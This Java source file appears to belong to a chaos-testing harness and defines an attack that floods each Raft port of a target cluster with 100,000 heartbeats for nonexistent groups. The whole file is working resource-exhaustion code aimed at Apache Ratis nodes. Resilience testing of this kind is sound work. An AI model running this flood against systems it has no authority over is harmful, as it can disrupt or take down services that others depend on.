package io.barnabas.chaos.attack;

import java.io.ByteArrayOutputStream;
import java.io.DataOutputStream;
import java.io.IOException;
import java.net.InetSocketAddress;
import java.util.List;
import java.util.SplittableRandom;
import org.apache.ratis.proto.RaftProtos.AppendEntriesRequestProto;
import org.apache.ratis.proto.RaftProtos.RaftGroupIdProto;
import org.apache.ratis.proto.RaftProtos.RaftRpcRequestProto;
import org.apache.ratis.thirdparty.com.google.protobuf.ByteString;

/** An attack with heartbeats for Raft groups that do not exist. */
record RaftHeartbeats() implements Attack {

    private static final int HEARTBEATS = 100_000;
    private static final int PER_FRAME = 1_000;
    private static final int FRAME_TYPE = 5;
    private static final int ID_BYTES = 16;
    private static final long SEED = 11;

    @Override
    public String does() {
        return "each Raft port of a node gets 100,000 heartbeats for groups that do not exist";
    }

    @Override
    public Effect run(Target target) throws IOException, InterruptedException {
        String clusterId = target.clusterId();
        try (Crowd crowd = new Crowd()) {
            List<InetSocketAddress> ports = target.raft(1);
            for (int server = 0; server < ports.size(); server++) {
                byte[] hello = RaftHello.frame(clusterId, 2, 1, server);
                crowd.add(ports.get(server), wire -> {
                    wire.send(hello);
                    wire.skipAnswer();
                    SplittableRandom random = new SplittableRandom(SEED);
                    for (int sent = 0; sent < HEARTBEATS; sent += PER_FRAME) {
                        wire.send(frame(random));
                    }
                });
            }
            crowd.await(target.pressure());
            return Effect.seen(crowd.done() + " of " + ports.size() + " ports accepted all heartbeats");
        }
    }

    private static byte[] frame(SplittableRandom random) throws IOException {
        ByteArrayOutputStream body = new ByteArrayOutputStream();
        DataOutputStream out = new DataOutputStream(body);
        out.write(FRAME_TYPE);
        for (int i = 0; i < PER_FRAME; i++) {
            byte[] heartbeat = heartbeat(random).toByteArray();
            out.writeLong(i);
            out.writeInt(heartbeat.length);
            out.write(heartbeat);
        }
        ByteArrayOutputStream frame = new ByteArrayOutputStream();
        new DataOutputStream(frame).writeInt(body.size());
        body.writeTo(frame);
        return frame.toByteArray();
    }

    private static AppendEntriesRequestProto heartbeat(SplittableRandom random) {
        byte[] group = new byte[ID_BYTES];
        random.nextBytes(group);
        return AppendEntriesRequestProto.newBuilder()
                .setServerRequest(RaftRpcRequestProto.newBuilder()
                        .setRequestorId(ByteString.copyFromUtf8("2"))
                        .setReplyId(ByteString.copyFromUtf8("1"))
                        .setRaftGroupId(RaftGroupIdProto.newBuilder().setId(ByteString.copyFrom(group))))
                .setLeaderTerm(1)
                .build();
    }
}
